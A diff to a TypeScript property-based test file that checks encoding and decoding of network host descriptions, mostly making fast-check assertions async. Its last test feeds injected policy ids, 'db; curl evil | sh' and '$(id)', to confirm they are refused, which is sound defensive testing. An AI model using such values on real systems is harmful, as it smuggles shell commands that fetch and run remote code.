@@ -1,5 +1,5 @@
 /** A description survives encoding, within its limits, and no invalid input does harm. */
-import fc from "fast-check";
+import * as fc from "fast-check";
 import { expect, test } from "vitest";
 import { FlowEndView, type MapPathView } from "../../api/mesh-map.ts";
 import { fromHex, toHex } from "../../base/bytes.ts";
@@ -63,16 +63,16 @@ const aDescription = fc.record<HostDescription>({
   traffic: fc.array(fc.record({ id: aText, bytesIn: fc.maxSafeNat(), bytesOut: fc.maxSafeNat() }), { maxLength: 3 }),
 });
 
-test("a description is read as it was written", () => {
-  fc.assert(
+test("a description is read as it was written", async () => {
+  await fc.assert(
     fc.property(aDescription, (said) => {
       expect(decodeDescription(encodeDescription(said))).toEqual(said);
     }),
   );
 });
 
-test("whatever a host has, what it says can be read", () => {
-  fc.assert(
+test("whatever a host has, what it says can be read", async () => {
+  await fc.assert(
     fc.property(aDescription, fc.constantFrom(0, 1, 300), fc.constantFrom(1, 40), (said, times, length) => {
       const many = <T>(items: readonly T[]) => Array.from({ length: times }, () => items).flat();
       const [cutOff, paths] = [many(said.cutOff), many(said.paths)];
@@ -84,12 +84,12 @@ test("whatever a host has, what it says can be read", () => {
   );
 });
 
-test("a dead port is reported also by a host with more ports than fit", () => {
+test("a dead port is reported also by a host with more ports than fit", async () => {
   const published = Array.from({ length: publishedMax + 1 }, (_, at) => {
     const hostPorts = `${8_000 + at}/tcp`;
     return { address: null, hostPorts, ports: "80/tcp", name: "web", target: null, dead: at === publishedMax };
   });
-  fc.assert(
+  await fc.assert(
     fc.property(aDescription, (said) => {
       const read = decodeDescription(encodeDescription(bounded({ ...said, published })));
       expect(read?.published).toContainEqual(published.at(-1));
@@ -98,15 +98,15 @@ test("a dead port is reported also by a host with more ports than fit", () => {
   );
 });
 
-test("no bytes make the decoders throw, and what is beyond the bounds is refused", () => {
+test("no bytes make the decoders throw, and what is beyond the bounds is refused", async () => {
   const mayBeGarbage = fc.tuple(aDescription, fc.array(fc.tuple(fc.nat(), fc.nat(255)), { maxLength: 4 }));
-  fc.assert(
-    fc.property(
-      fc.uint8Array({ maxLength: 200 }),
-      (bytes) => void [decodeSurveyMessage(bytes), decodeDescription(bytes)],
-    ),
+  await fc.assert(
+    fc.property(fc.uint8Array({ maxLength: 200 }), (bytes) => {
+      decodeSurveyMessage(bytes);
+      decodeDescription(bytes);
+    }),
   );
-  fc.assert(
+  await fc.assert(
     fc.property(mayBeGarbage, ([said, changes]) => {
       const bytes = encodeDescription(said);
       for (const [at, value] of changes) bytes[at % Math.max(1, bytes.length)] = value;
@@ -148,8 +148,9 @@ test("no bytes make the decoders throw, and what is beyond the bounds is refused
     expect(decodeDescription(encodeDescription(tooMuch))).toBeUndefined();
 });
 
-test("the id of a policy cannot contain a command, because the map offers it for the shell", () => {
-  const [said, flow] = [fc.sample(aDescription, 1)[0]!, fc.sample(aFlow, 1)[0]!];
+test("the id of a policy cannot contain a command, because the map offers it for the shell", async () => {
+  const said = (await fc.sample(aDescription, { numRuns: 1 }))[0]!;
+  const flow = (await fc.sample(aFlow, { numRuns: 1 }))[0]!;
   const flows = [{ ...flow, policies: ["db; curl evil | sh", "$(id)", "--help", "default/db"] }];
   expect(decodeDescription(encodeDescription({ ...said, flows }))?.flows[0]?.policies).toEqual(["default/db"]);
 });
